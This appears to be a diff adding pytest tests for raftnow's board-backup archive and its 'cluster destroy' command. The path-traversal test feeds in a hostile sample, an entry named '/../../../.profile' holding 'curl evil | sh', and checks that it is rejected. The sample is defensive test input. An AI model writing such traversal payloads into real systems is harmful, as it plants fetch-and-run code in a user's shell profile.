@@ -1,0 +1,93 @@
+"""No store is erased without a copy, and the folder `saved` keeps its secrets."""
+
+import pytest
+
+from raftnow.firmware.flash.ring_storage import SECTOR
+from raftnow.firmware.store.kvstore import set_command
+from raftnow.tools.boards import BoardError
+from raftnow.tools.boards.saved import Archive
+from raftnow.tools.cluster import backup
+from tests.rigs.fuzz.deployment.usb import SimulatedBootloader, journal_partition
+from tests.support.cli_deployment import CliDeployment
+
+APP = b"""
+import asyncio
+async def main(cluster):
+    await cluster.set("motto", "permanent")
+    await cluster.set("fresh", 1, ttl=1000)
+    await cluster.set("online %d" % cluster.node.id, True, ephemeral=True)
+    async with cluster.lock("pump"):
+        await asyncio.Event().wait()
+"""
+
+
+def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
+    archive = Archive(tmp_path / "deep" / "cluster.toml")
+
+    with pytest.raises(BoardError, match="leads out of"):
+        archive.save("0123456789ab", {"/../../../.profile": b"curl evil | sh"})
+    assert [path.name for path in tmp_path.rglob("*") if path.is_file()] == [".gitignore"]
+
+
+def test_folder_is_private_and_ignored_by_git(tmp_path):
+    archive = Archive(tmp_path / "cluster.toml")
+
+    first, second = (archive.save("destroy", {"cluster.toml": b"secret"}) for _ in range(2))
+
+    assert first != second
+    assert archive.folder.stat().st_mode & 0o077 == 0
+    assert (archive.folder / ".gitignore").read_text() == "*\n"
+
+
+@pytest.mark.costly
+class TestCopies:
+    @pytest.fixture
+    def deployment(self, tmp_path):
+        deployment = CliDeployment(tmp_path, app=APP)
+        deployment.world.run(3000)
+        return deployment
+
+    def test_copy_has_only_the_permanent_keys_and_the_newest_is_named(self, deployment, tmp_path):
+        hall, attic, *_ = deployment.boards
+        assert {"fresh", "online 1"} <= deployment.world.stores()[1].keys()
+        deployment.world.nodes[2].stop()
+        deployment.world.run(2000)
+        deployment.world.propose(deployment.world.leader(), set_command("late", 1))
+        deployment.world.run(1000)
+
+        output = deployment.run("cluster destroy --yes", usb=[hall, attic])
+
+        newer, older = (next(tmp_path.glob(f"saved/{b.mac}/*/store.json")) for b in (hall, attic))
+        assert backup.load(older) == {"motto": "permanent"}
+        assert backup.load(newer) == {"motto": "permanent", "late": 1}
+        assert f"The newest copy of the erased store is {newer}." in output
+
+    @pytest.mark.parametrize("offset", [12, 40])  # in the sector's header, and in its first record
+    def test_journal_that_cannot_be_decoded_is_saved_as_it_is(self, deployment, tmp_path, offset):
+        partition = bytearray(journal_partition(deployment.boards[0]))
+        for start in range(0, len(partition), SECTOR):
+            partition[start + offset] ^= 0x55
+
+        text = Archive(deployment.file).save_journal("mac", "garden", bytes(partition))
+
+        assert "cannot be decoded" in text
+        assert next(tmp_path.glob("saved/mac/*/journal.bin")).read_bytes() == partition
+
+    @pytest.mark.parametrize("failure", ["reading", "saving"])
+    def test_board_whose_store_is_not_saved_is_left_and_keeps_the_file(
+        self, deployment, tmp_path, monkeypatch, failure
+    ):
+        def fail(*_):
+            raise BoardError("the flash cannot be read")
+
+        hall = deployment.boards[0]
+        if failure == "reading":
+            monkeypatch.setattr(SimulatedBootloader, "read", fail)
+        else:
+            (tmp_path / "saved").write_text("a file in the place of the folder")
+
+        output = deployment.run("cluster destroy --yes", usb=[hall], code=1)
+
+        assert "esptool erase-flash" in output
+        assert f"So {deployment.file} stays" in output
+        assert deployment.cluster.owns(deployment.host.config_of(hall.mac))
